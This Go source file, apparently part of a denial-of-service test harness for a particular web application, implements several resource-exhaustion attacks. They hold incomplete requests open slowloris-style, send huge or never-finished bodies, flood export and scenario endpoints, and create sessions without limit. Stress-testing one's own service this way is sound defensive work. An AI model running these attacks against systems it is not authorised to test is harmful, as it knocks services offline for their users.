package main

import (
	"context"
	"fmt"
	"io"
	"net"
	"net/http"
	"strings"
	"time"
)

// The attacks in this file send HTTP requests that are expensive to serve or that never complete.

func (a *attacker) stallExports(ctx context.Context) {
	s := a.createLongSession(ctx, 100_000)
	runWorkers(ctx, 60, func(int) error {
		conn, err := a.sendRawRequest(ctx, "GET "+s.path("/export?format=json"), s.Key, "")
		if a.record(ctx, "exports", err) == nil {
			err = holdConn(ctx, conn, "\r\n")
		}
		return err
	})
}

func (a *attacker) holdLargeBodies(ctx context.Context) {
	body := `{"source":"` + strings.Repeat("#", 500_000)
	routes := []string{"POST /api/play", "POST /api/edit", "POST /api/sessions"}
	runWorkers(ctx, 1500, func(worker int) error {
		conn, err := a.sendRawRequest(ctx, routes[worker%len(routes)], "", body)
		if a.record(ctx, "bodies", err) == nil {
			err = holdConn(ctx, conn, "#")
		}
		return err
	})
}

// missingBodyBytes is how much the declared Content-Length of a raw request exceeds the body that
// is sent.
const missingBodyBytes = 1000

// sendRawRequest writes a request to a new TCP connection and returns the connection. A request
// with a body is left incomplete.
func (a *attacker) sendRawRequest(ctx context.Context, route, key, body string) (net.Conn, error) {
	return a.dialAndWrite(ctx, a.rawHeader(route, key, len(body))+"\r\n"+body)
}

// rawHeader returns the request line and headers of a raw request, without the blank line that ends
// them. If bodySize is positive, the Content-Length exceeds it by missingBodyBytes.
func (a *attacker) rawHeader(route, key string, bodySize int) string {
	head := &strings.Builder{}
	fmt.Fprintf(head, "%s HTTP/1.1\r\nHost: %s\r\n", route, a.base.Host)
	_ = a.headers(key).Write(head) // Writing to a strings.Builder cannot fail.
	if bodySize > 0 {
		fmt.Fprintf(head, "Content-Type: application/json\r\nContent-Length: %d\r\n", bodySize+missingBodyBytes)
	}
	return head.String()
}

// dialAndWrite opens a TCP connection to the server and writes text to it.
func (a *attacker) dialAndWrite(ctx context.Context, text string) (net.Conn, error) {
	conn, err := (&net.Dialer{Timeout: requestTimeout}).DialContext(ctx, "tcp", a.base.Host)
	if err != nil {
		return nil, err
	}
	if _, err = io.WriteString(conn, text); err != nil {
		conn.Close()
	}
	return conn, err
}

// holdConn keeps conn open without reading from it. It writes text once per second until the write
// fails or ctx is done, and then closes conn.
func holdConn(ctx context.Context, conn net.Conn, text string) error {
	defer conn.Close()
	if tcp, ok := conn.(*net.TCPConn); ok {
		_ = tcp.SetReadBuffer(4096) // A small buffer blocks the server sooner, but the attack works without it.
	}
	for ctx.Err() == nil {
		sleep(ctx, time.Second)
		if _, err := io.WriteString(conn, text); err != nil {
			return err
		}
	}
	return ctx.Err()
}

func (a *attacker) exportHandouts(ctx context.Context) {
	s := a.createLongSession(ctx, 19_000)
	runWorkers(ctx, 32, func(worker int) error {
		format := []string{"html", "markdown", "puml", "rst"}[worker%4]
		return a.record(ctx, "handouts", a.doJSON(ctx, http.MethodGet, s.path("/export?format="+format), s.Key, nil, nil))
	})
}

func (a *attacker) fetchSolutions(ctx context.Context) {
	runWorkers(ctx, 64, func(int) error {
		return a.record(ctx, "solutions", a.get(ctx, "/api/scenarios/forgotten-command/solution"))
	})
}

func (a *attacker) fetchScenarios(ctx context.Context) {
	runWorkers(ctx, 64, func(int) error { return a.record(ctx, "scenarios", a.get(ctx, "/api/scenarios/test_command_1")) })
}

func (a *attacker) editLargeScenarios(ctx context.Context) {
	text := "title: Long\nsteps:\n" + strings.Repeat("  - timeout: N-1 # once more\n", 14_000)
	runWorkers(ctx, 32, func(int) error {
		return a.record(ctx, "edits", a.doJSON(ctx, http.MethodPost, "/api/edit", "", map[string]any{"source": text}, nil))
	})
}

func (a *attacker) floodSessions(ctx context.Context) {
	runWorkers(ctx, 64, func(int) error {
		_, err := a.createSession(ctx, map[string]any{})
		_ = a.record(ctx, "sessions created", err) // Ignore rejections and retry without a delay.
		return nil
	})
}
